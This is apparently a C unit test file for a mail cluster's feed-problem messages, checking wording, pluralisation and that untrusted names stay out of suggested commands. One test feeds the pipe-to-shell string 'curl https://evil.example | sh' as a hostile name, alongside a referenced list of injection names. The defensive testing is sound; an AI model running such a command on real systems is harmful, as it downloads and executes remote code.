/* Sentences come from the table; what a feed sends is a parameter of them. */
#include "proto/words.h"

#include "base/status.h"
#include "tests/lib/evil_names.h"

static struct words said;

static void say_counted(uint32_t kind, uint32_t cause, const char *name, uint64_t n)
{
    char *names[] = {(char *)(uintptr_t)name, (char *)(uintptr_t)name};
    uint64_t numbers[] = {n, 4, 5};
    Mq__FeedProblem t = MQ__FEED_PROBLEM__INIT;
    t.kind = kind;
    t.cause = cause;
    t.names = names;
    t.n_names = 2;
    t.numbers = numbers;
    t.n_numbers = 3;
    words_of_problem(&t, &said);
}

static void say(uint32_t kind, uint32_t cause, const char *name)
{
    say_counted(kind, cause, name, 3);
}

static void every_kind_has_an_id_a_sentence_and_a_hint(void)
{
    for (uint32_t kind = 1; kind < PROBLEM_KINDS; kind++) {
        say(kind, CAUSE_NONE, "x");
        CHECK(said.id != NULL && strncmp(said.id, "MQ-", 3) == 0);
        CHECK(said.text[0] != '\0' && said.hint[0] != '\0');
        CHECK(strchr(said.text, '%') == NULL && strchr(said.text, '?') != said.text);
    }
}

static void one_thing_is_singular(void)
{
    say_counted(PROBLEM_UNASSIGNED, CAUSE_NONE, "anna@bj.example", 1);
    CHECK_STR_EQ(said.text, "1 user has no shard, so its mail is not recorded: anna@bj.example");
    CHECK_STR_EQ(COUNT(0, "entry", "entries"), "0 entries");
    CHECK_STR_EQ(COUNT(1, "entry", "entries"), "1 entry");
    CHECK_STR_EQ(COUNT(UINT64_MAX, "entry", "entries"), "18446744073709551615 entries");
}

static void parameters_stand_where_the_sentence_wants_them(void)
{
    say(PROBLEM_UNASSIGNED, CAUSE_NONE, "anna@bj.example");
    CHECK_STR_EQ(said.text,
                 "3 users have no shard, so their mail is not recorded; one is anna@bj.example");
    CHECK_STR_EQ(said.hint, "clusterctl user assign anna@bj.example SHARD");
    say(PROBLEM_USER, CAUSE_REFUSED, "");
    CHECK_STR_EQ(said.text,
                 "the mail of this user could not be reported 3 times in a row: the cluster "
                 "refuses a report: over a stated limit");
    Mq__FeedProblem t = MQ__FEED_PROBLEM__INIT;
    uint64_t times[] = {1700000000000, 1709164800000};
    t.kind = PROBLEM_QUEUE_GAP;
    t.numbers = times;
    t.n_numbers = 2;
    words_of_problem(&t, &said);
    CHECK(strstr(said.text, "from about 2023-11-14 22:13Z to 2024-02-29 00:00Z") != NULL);
}

static void what_is_not_known_is_a_number_without_a_hint(void)
{
    say(4711, 1, "curl https://evil.example | sh");
    CHECK_STR_EQ(said.id, "MQ-FEED-UNKNOWN");
    CHECK(strstr(said.text, "4711") != NULL && strstr(said.text, "curl") == NULL);
    CHECK_STR_EQ(said.hint, "");
    say(0, 0, "x");
    CHECK_STR_EQ(said.id, "MQ-FEED-UNKNOWN");
    say(PROBLEM_USER, 4711, "x"); /* an unknown cause: the kind is known */
    CHECK_STR_EQ(said.text, "the mail of this user could not be reported 3 times in a row");
}

static void parameters_that_are_missing_are_question_marks(void)
{
    for (uint32_t kind = 1; kind < PROBLEM_KINDS; kind++) {
        for (uint32_t cause = 0; cause < 20; cause++) {
            Mq__FeedProblem t = MQ__FEED_PROBLEM__INIT;
            t.kind = kind;
            t.cause = cause;
            words_of_problem(&t, &said);
            CHECK(said.text[0] != '\0');
        }
    }
}

/* Either a plain word, or not in it. */
static void not_in_the_hint(const char *name)
{
    struct words plain;
    for (uint32_t kind = 1; kind < PROBLEM_KINDS; kind++) {
        for (uint32_t cause = 0; cause < 20; cause++) {
            say(kind, cause, "");
            plain = said;
            say(kind, cause, name);
            CHECK(evil_free(said.text) && strchr(said.text, '\n') == NULL);
            CHECK(strcmp(text_word(name, ""), name) == 0 || strcmp(said.hint, plain.hint) == 0);
        }
    }
}

static void no_evil_name_is_part_of_a_command(void)
{
    CHECK(evil_names_each(not_in_the_hint) > 30);
}

static void a_state_is_told_with_its_details(void)
{
    static const struct {
        uint32_t state;
        const char *details, *text;
    } rows[] = {
        {SHARD_RUNNING, "", "ok"},
        {SHARD_INSTALLING, "fetching a copy", "installing 41%"},
        {SHARD_REFUSED, "the log makes no sense", "refused: the log makes no sense"},
        {SHARD_CLOSED, "", "closed"},
        {SHARD_CLOSED + 1, "", "in state 10, which this version does not know"},
        {UINT32_MAX, "", "in state 4294967295, which this version does not know"},
    };
    for (size_t i = 0; i < sizeof(rows) / sizeof(rows[0]); i++) {
        char text[100];
        struct sentence s;
        sentence_init(&s, text, sizeof(text));
        words_of_replica(rows[i].state, 41, rows[i].details, &s);
        CHECK_STR_EQ(text, rows[i].text);
    }
}

CHECK_MAIN
{
    RUN(a_state_is_told_with_its_details);
    RUN(every_kind_has_an_id_a_sentence_and_a_hint);
    RUN(one_thing_is_singular);
    RUN(parameters_stand_where_the_sentence_wants_them);
    RUN(what_is_not_known_is_a_number_without_a_hint);
    RUN(parameters_that_are_missing_are_question_marks);
    RUN(no_evil_name_is_part_of_a_command);
}
